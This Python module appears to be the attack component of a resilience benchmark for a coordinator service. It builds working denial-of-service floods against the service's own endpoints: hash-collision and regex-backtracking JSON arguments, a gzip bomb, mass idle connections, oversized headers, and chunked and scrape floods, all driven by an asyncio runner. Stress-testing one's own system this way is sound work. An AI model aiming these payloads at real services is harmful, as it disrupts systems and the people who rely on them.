"""The attacks. Each runs in a process of its own, so that it does not delay the benchmark's ordinary callers."""

from __future__ import annotations

import asyncio
import gzip
import json
import sys
from collections import Counter
from collections.abc import Callable
from contextlib import closing, suppress
from dataclasses import dataclass

from coordinator.common.config.addresses import split_address
from coordinator.common.runtime.open_files import raise_open_file_limit

IDLE_CONNECTIONS = 1_000
"""Per port. Each is opened again when the daemon closes it."""


@dataclass(frozen=True, slots=True)
class Targets:
    """The addresses of the leader and of one worker, and the attacker's token."""

    token: str
    gateway: str
    worker_http: str
    worker_grpc: str
    master_http: str
    master_grpc: str
    master_peer: str


@dataclass(frozen=True, slots=True)
class Flood:
    """Connections that each send the same bytes, wait until they are closed, and start again."""

    address: str
    connections: int
    data: bytes = b""


def post(path: str, body: bytes, header: str) -> bytes:
    """Return a POST request with one more header."""
    head = f"POST {path} HTTP/1.1\r\nHost: a\r\nConnection: close\r\nContent-Length: {len(body)}\r\n{header}\r\n\r\n"
    return head.encode() + body


def costly_arguments() -> dict[str, dict[str, object]]:
    """Return arguments for `count`, by the validator that they keep busy."""
    return {
        "unique items": {"tags": list(range(2**64, 2**64 + 20_000))},
        "colliding keys": {"scores": {str(index * sys.hash_info.modulus): 0 for index in range(17_000)}},
        "backtracking": {"word": "a" * 40 + "\n!"},
    }


def gzip_bomb() -> bytes:
    """Return 4 MiB that expand to 4 GiB."""
    return gzip.compress(bytes(64 << 20)) * 64


def _arguments(targets: Targets) -> list[Flood]:
    path, header = "/v1/tasks/count?user=mallory&wait_s=30", f"Authorization: Bearer {targets.token}"
    bodies = [json.dumps(each).encode() for each in costly_arguments().values()]
    return [Flood(targets.gateway, 8, post(path, body, header)) for body in bodies]


def _compression(targets: Targets) -> list[Flood]:
    return [Flood(targets.master_http, 8, post("/join", gzip_bomb(), "Content-Encoding: gzip"))]


def _idle(targets: Targets) -> list[Flood]:
    worker = (targets.gateway, targets.worker_http, targets.worker_grpc)
    master = (targets.master_http, targets.master_grpc, targets.master_peer)
    return [Flood(address, IDLE_CONNECTIONS) for address in (*worker, *master)]


def _headers(targets: Targets) -> list[Flood]:
    head = b"GET /health HTTP/1.1\r\n" + b"".join(b"X-%d: %s\r\n" % (index, b"a" * 8_000) for index in range(115))
    return [Flood(address, 200, head) for address in (targets.gateway, targets.worker_http, targets.master_http)]


def _requests(targets: Targets) -> list[Flood]:
    scrapes = b"GET /metrics HTTP/1.1\r\nHost: a\r\n\r\n" * 1_000
    chunks = b"POST /join HTTP/1.1\r\nHost: a\r\nTransfer-Encoding: chunked\r\n\r\n" + b"1\r\na\r\n" * 50_000
    addresses = (targets.gateway, targets.worker_http, targets.master_http)
    return [Flood(address, 100, data) for address in addresses for data in (scrapes, chunks)]


ATTACKS: dict[str, Callable[[Targets], list[Flood]]] = {
    "none": lambda _: [],
    "costly arguments": _arguments,
    "compressed body": _compression,
    "idle connections": _idle,
    "unfinished headers": _headers,
    "scrapes and tiny chunks": _requests,
}


def attack(floods: list[Flood], duration_s: float) -> Counter[str]:
    """Run the floods, and count their HTTP statuses. "" means that a connection ended without one."""
    raise_open_file_limit()
    statuses = Counter[str]()

    async def repeat(flood: Flood) -> None:
        while True:
            start = b""
            with suppress(OSError):
                reader, writer = await asyncio.open_connection(*split_address(flood.address))
                with closing(writer):
                    writer.write(flood.data)
                    while data := await reader.read(1 << 16):
                        start = start or data
            statuses[start[9:12].decode(errors="replace")] += 1
            await asyncio.sleep(0.05)

    async def run() -> None:
        tasks = [asyncio.create_task(repeat(flood)) for flood in floods for _ in range(flood.connections)]
        await asyncio.sleep(duration_s)
        for task in tasks:
            task.cancel()

    asyncio.run(run())
    return statuses
